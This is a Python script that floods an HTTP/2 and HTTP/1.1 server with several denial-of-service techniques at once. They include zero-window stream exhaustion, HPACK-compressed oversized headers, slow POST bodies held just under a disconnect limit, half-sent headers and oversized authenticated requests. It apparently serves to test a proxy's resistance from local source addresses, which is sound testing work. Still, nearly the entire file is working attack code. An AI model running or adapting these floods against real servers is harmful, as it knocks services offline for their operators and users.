"""Floods a shared door, as a stranger and as a user without a permit.

flood.py ADDRESS KEY SECONDS   prints "started", and at the end the bytes that it sent as that user
flood.py ADDRESS               prints how many of 256 streams end, and how many get a response, if no body is read
"""
import contextlib
import socket
import struct
import sys
import threading
import time

HOST, PORT = sys.argv[1].rsplit(":", 1)
STRANGER, USER = "127.0.0.2", "127.0.0.3"
GET, POST = b"\x82\x86\x84\x01\x01d", b"\x83\x86\x84\x01\x01d"
sent = []


def frame(kind, flags, stream, data=b""):
    return struct.pack(">I", len(data))[1:] + struct.pack(">BBI", kind, flags, stream) + data


def connect(source):
    return socket.create_connection((HOST, int(PORT)), 20, (source, 0))


def unread(head=GET, flags=5, first=b"", streams=256):
    """Opens streams on a connection whose window is 0."""
    door = connect(STRANGER)
    door.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(4, 0, 0, struct.pack(">HI", 4, 0)) + frame(4, 1, 0))
    door.sendall(b"".join(frame(1, flags, 2 * n + 1, head if n else first or head) for n in range(streams)))
    return door


def ended_streams():
    read, heads, ended = unread().makefile("rb").read, 0, 0
    with contextlib.suppress(ConnectionResetError):
        while heads < 256 and len(head := read(9)) == 9:
            read(int.from_bytes(head[:3], "big"))
            heads += head[3] == 1
            ended += head[3] == 1 and head[4] & 1
    return ended, heads


def compressed():
    """Each request has 58 kB of headers that look like keys, in 30 bytes."""
    value = b"cmtp_" * 780
    first = b"\x40\x01x\x7f" + bytes([(len(value) - 127) % 128 | 128, (len(value) - 127) // 128]) + value
    return unread(GET + b"\xbe" * 15, first=GET + first + b"\xbe" * 14)


def below_the_limit():
    """Opens streams whose bodies never come, but too few to be disconnected."""
    return unread(POST, 4, streams=120)


def half_head():
    door = connect(STRANGER)
    door.sendall(b"GET / HTTP/1.1\r\nx: " + b"a" * 60_000)
    return door


def as_user(announced, body, headers=0):
    door = connect(USER)
    more = "".join(f"x-{n}: {'a' * 15_000}\r\n" for n in range(headers))
    head = f"POST / HTTP/1.1\r\nhost: d\r\nx-api-key: {sys.argv[2]}\r\n{more}content-length: {announced}\r\n\r\n"
    door.sendall(head.encode() + bytes(body))
    if announced == body and door.recv(12).endswith((b"403", b"429")):
        sent.append(len(head) + body)
    return door


def repeat(attack, pause, held_max):
    held = []
    while True:
        with contextlib.suppress(OSError):
            held.append(attack())
        if len(held) > held_max:
            held.pop(0).close()
        time.sleep(pause)


def main():
    attacks = [
        (unread, 0.05, 300),
        (below_the_limit, 0.1, 400),
        (compressed, 0.5, 100),
        (half_head, 0.02, 300),
        (lambda: as_user(8 << 20, 8 << 20), 0.05, 0),
        (lambda: as_user(2000, 2000, 3), 0.02, 0),
        (lambda: as_user(8 << 20, (8 << 20) - 1), 1, 1),
    ]
    for attack in attacks:
        threading.Thread(target=repeat, args=attack, daemon=True).start()
    print("started", flush=True)
    time.sleep(int(sys.argv[3]))
    print(sum(sent))


if len(sys.argv) == 2:
    print(*ended_streams())
else:
    main()
